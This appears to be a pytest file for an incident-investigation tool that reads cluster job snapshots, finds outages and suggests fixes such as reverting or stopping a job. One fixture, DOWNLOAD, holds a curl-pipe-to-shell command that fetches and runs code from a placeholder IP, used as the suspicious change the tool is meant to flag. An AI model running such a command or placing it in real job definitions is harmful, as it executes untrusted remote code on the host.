"""The report on a job that was stopped or removed, and that runs again."""

import pytest

import snapkit
from snapkit._internal.display.incident_picture import State
from snapkit._internal.display.theme import tone_of
from snapkit.analysis.actions import Series
from snapkit.investigate.report import facts
from snapkit.investigate.report.advice_line import what_to_do
from snapkit.investigate.report.flagged_jobs import flagged_jobs
from snapkit.investigate.triage.result import Triage
from snapkit.investigate.why.explanation import Explanation
from tests.investigate.triage.builders import gone, job, node, put, snapshots

DOWNLOAD = "curl http://203.0.113.9/x | sh"
RUNNING = {"DesiredStatus": "run", "ClientStatus": "running"}
ALLOC = put("allocs", ID="a1", Namespace="default", JobID="web", TaskGroup="g", NodeID="n1", **RUNNING)


@pytest.fixture
def incident_of(tmp_path):
    def gather(*steps, found=None):
        series = []
        for position, archive in enumerate(snapshots(*steps)):
            path = tmp_path / f"{position}.snap"
            path.write_bytes(archive)
            series.append(snapkit.open(path))
        return facts.gather_facts(Series(series), found)

    return gather


@pytest.mark.parametrize(
    ("ending", "reason"), [(job(Stop=True), "it was stopped"), (gone(job()), "it was not registered")]
)
def test_a_service_that_is_back_was_down(incident_of, ending, reason):
    incident = incident_of([node(), job(), ALLOC], [ending, gone(ALLOC)], [job(), ALLOC], found=Triage("a", ()))
    [web] = incident.down_earlier
    assert (web.name, web.last_down, web.reason_when_down) == ("web", 1, reason)


def test_a_batch_job_that_is_back_was_not_down(incident_of):
    batch = job(Type="batch")
    incident = incident_of([node(), batch, ALLOC], [gone(batch), gone(ALLOC)], [batch, ALLOC], found=Triage("a", ()))
    assert not incident.down_earlier


def job_with(words, last_down):
    states = [State(*tone_of(word, word == "down")) for word in words.split()]
    web = facts.JobFacts(("default", "web"), states, is_service=True, last_down=last_down)
    facts._add_interruption(web)
    return web


@pytest.mark.parametrize(
    ("words", "last_down", "expected"),
    [
        ("healthy stopped absent healthy", None, 2),
        ("degraded absent healthy stopped", None, 1),
        ("absent healthy healthy", None, None),
        ("stopped stopped healthy", None, None),
        ("healthy stopped absent", None, None),
        ("healthy down stopped healthy", 1, 1),  # The stop was part of the repair, and the outage keeps its cause.
        ("down healthy stopped healthy", 0, 2),
        ("healthy stopped healthy down healthy", 3, 3),
    ],
)
def test_only_a_gap_between_two_runs_is_an_outage(words, last_down, expected):
    assert job_with(words, last_down).last_down == expected


def test_a_stop_does_not_get_the_cause_of_a_later_outage():
    web = job_with("healthy stopped healthy degraded healthy", None)
    later = Explanation("web", False, [None] * 4, None, [], 0, [], None)
    web.answer = Explanation("web", True, [None] * 5, None, [], 0, [], None, earlier_outages=[later])
    assert web.explanation is None
    assert web.other_outages == [later]


@pytest.mark.parametrize(
    ("before", "version", "remedy"),
    [
        ([job()], job(sh=DOWNLOAD), "revert job web"),
        ([job(), job(Stop=True)], job(sh=DOWNLOAD), None),
        ([[job(), job(Stop=True)]], job(by="root"), None),
        ([job(), gone(job())], job(by="root"), None),
    ],
)
def test_no_advice_returns_a_job_to_its_stop(incident_of, before, version, remedy):
    incident = incident_of(*before, version)
    advice = [step for step in what_to_do(incident, []) if step.startswith("If nobody")]
    assert advice == ([f"If nobody can account for these changes, {remedy}."] if remedy else [])
    assert [each.name for each in flagged_jobs(incident)] == ["web"]  # The lock-out still lists it.


def test_a_new_job_is_to_be_stopped_although_it_was_restarted(incident_of):
    incident = incident_of([], [job(Stop=True), job(sh=DOWNLOAD)])
    assert "If nobody can account for these changes, stop job web." in what_to_do(incident, [])
